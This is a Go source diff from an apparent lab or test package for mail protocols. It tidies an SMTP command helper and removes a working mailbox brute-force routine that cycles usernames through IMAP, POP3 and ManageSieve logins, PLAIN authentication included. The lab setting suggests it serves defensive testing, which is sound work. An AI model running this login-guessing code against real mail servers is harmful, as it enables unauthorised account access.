@@ -4,11 +4,8 @@ package lab
 
 import (
 	"context"
-	"encoding/base64"
-	"errors"
 	"fmt"
 	"net/netip"
-	"strings"
 )
 
 // SendCommands opens an SMTP session, sends the given lines verbatim, one at a time, and returns the replies. It stops
@@ -33,139 +30,9 @@ func SendCommands(ctx context.Context, h *Host, from netip.Addr, to netip.AddrPo
 			return append(replies, err.Error())
 		}
 		replies = append(replies, fmt.Sprint(code, " ", text))
-		if code == 421 {
+		if code == codeClosing {
 			break
 		}
 	}
 	return replies
-}
-
-// MailboxOptions configures RunMailboxBruteForce, which logs in on port 143 (IMAP LOGIN), 110 (POP3 USER and PASS) or
-// 4190 (ManageSieve PLAIN). With Mechanism PLAIN, it uses AUTHENTICATE for IMAP and AUTH for POP3.
-type MailboxOptions = SASLOptions
-
-// These are the standard ports of the mailbox protocols. RunMailboxBruteForce selects the protocol by the destination
-// port.
-const (
-	portIMAP  = 143
-	portPOP3  = 110
-	portSieve = 4190
-)
-
-// RunMailboxBruteForce is like RunSASLBruteForce, but for ports 143 (IMAP), 110 (POP3) and 4190 (ManageSieve).
-func RunMailboxBruteForce(ctx context.Context, h *Host, from netip.Addr, to netip.AddrPort, o MailboxOptions) Result {
-	o = o.withDefaults()
-	c := newClient(h, from, to, o.Talk)
-	for tried := 0; tried < o.Attempts && c.shouldContinue(ctx); {
-		n := c.tryMailboxLogins(ctx, min(o.PerSession, o.Attempts-tried), o, tried)
-		tried += max(n, 1)
-		sleepContext(ctx, o.Pause)
-	}
-	return c.result()
-}
-
-// tryMailboxLogins attempts n logins in one session and returns how many got a reply.
-func (c *client) tryMailboxLogins(ctx context.Context, n int, o MailboxOptions, first int) int {
-	s := c.connect(ctx)
-	if s == nil {
-		return 0
-	}
-	defer s.close()
-
-	port := c.to.Port()
-	line, err := s.readMailboxGreeting(port)
-	if err != nil || !isMailboxReplyOK(line) {
-		c.Refused++
-		return 0
-	}
-	c.Sessions++
-
-	for i := range n {
-		ok, err := s.mailboxLogin(port, o.Mechanism, o.user(first+i), o.Password)
-		switch {
-		case err != nil:
-			c.failSession(ctx, s, err)
-			return i
-		case ok:
-			c.countReply(250)
-			return i + 1
-		default:
-			c.countReply(535)
-		}
-	}
-
-	bye := map[uint16]string{portIMAP: "a LOGOUT", portPOP3: "QUIT", portSieve: "LOGOUT"}
-	_, _ = s.mailboxCommand(port, bye[port])
-	return n
-}
-
-func isMailboxReplyOK(line string) bool {
-	return strings.HasPrefix(line, "+OK") || // POP3
-		strings.HasPrefix(line, "a OK") || strings.HasPrefix(line, "* OK") || // IMAP
-		strings.HasPrefix(line, "OK") // ManageSieve
-}
-
-// readMailboxGreeting reads the server's greeting. For ManageSieve, it skips the capability lines that precede the OK.
-func (s *session) readMailboxGreeting(port uint16) (string, error) {
-	for range maxReplyLines {
-		line, err := s.readLine()
-		isCapability := port == portSieve && strings.HasPrefix(line, `"`)
-		if err != nil || !isCapability {
-			return line, err
-		}
-	}
-	return "", errors.New("greeting has too many lines")
-}
-
-// mailboxCommand sends a command and returns the reply, skipping untagged IMAP responses.
-func (s *session) mailboxCommand(port uint16, cmd string) (string, error) {
-	if err := s.write(cmd + "\r\n"); err != nil {
-		return "", err
-	}
-
-	for range maxReplyLines {
-		line, err := s.readLine()
-		isUntagged := port == portIMAP && strings.HasPrefix(line, "* ")
-		if err != nil || !isUntagged {
-			return line, err
-		}
-	}
-	return "", fmt.Errorf("reply to %q has too many lines", cmd)
-}
-
-// mailboxLogin attempts one login and reports whether the server accepted it.
-func (s *session) mailboxLogin(port uint16, mechanism, user, password string) (bool, error) {
-	plain := base64.StdEncoding.EncodeToString([]byte("\x00" + user + "\x00" + password))
-
-	var line string
-	var err error
-	switch {
-	case port == portSieve:
-		line, err = s.mailboxCommand(port, fmt.Sprintf("AUTHENTICATE \"PLAIN\" {%d+}\r\n%s", len(plain), plain))
-	case strings.EqualFold(mechanism, "PLAIN"):
-		cmd := "AUTH PLAIN"
-		if port == portIMAP {
-			cmd = "a AUTHENTICATE PLAIN"
-		}
-		line, err = s.mailboxCommand(port, cmd)
-		if err != nil || !strings.HasPrefix(line, "+") {
-			return false, err
-		}
-		line, err = s.mailboxCommand(port, plain)
-	case port == portPOP3:
-		line, err = s.mailboxCommand(port, "USER "+user)
-		if err == nil && isMailboxReplyOK(line) {
-			line, err = s.mailboxCommand(port, "PASS "+password)
-		}
-	case strings.ContainsAny(user, "\r\n"): // only an IMAP literal can contain line breaks
-		line, err = s.mailboxCommand(port, fmt.Sprintf("a LOGIN {%d}", len(user)))
-		if err != nil || !strings.HasPrefix(line, "+") {
-			return false, err
-		}
-		line, err = s.mailboxCommand(port, user+` "`+password+`"`)
-	default:
-		quoted := strings.NewReplacer(`\`, `\\`, `"`, `\"`).Replace(user)
-		line, err = s.mailboxCommand(port, `a LOGIN "`+quoted+`" "`+password+`"`)
-	}
-	return isMailboxReplyOK(line), err
 }
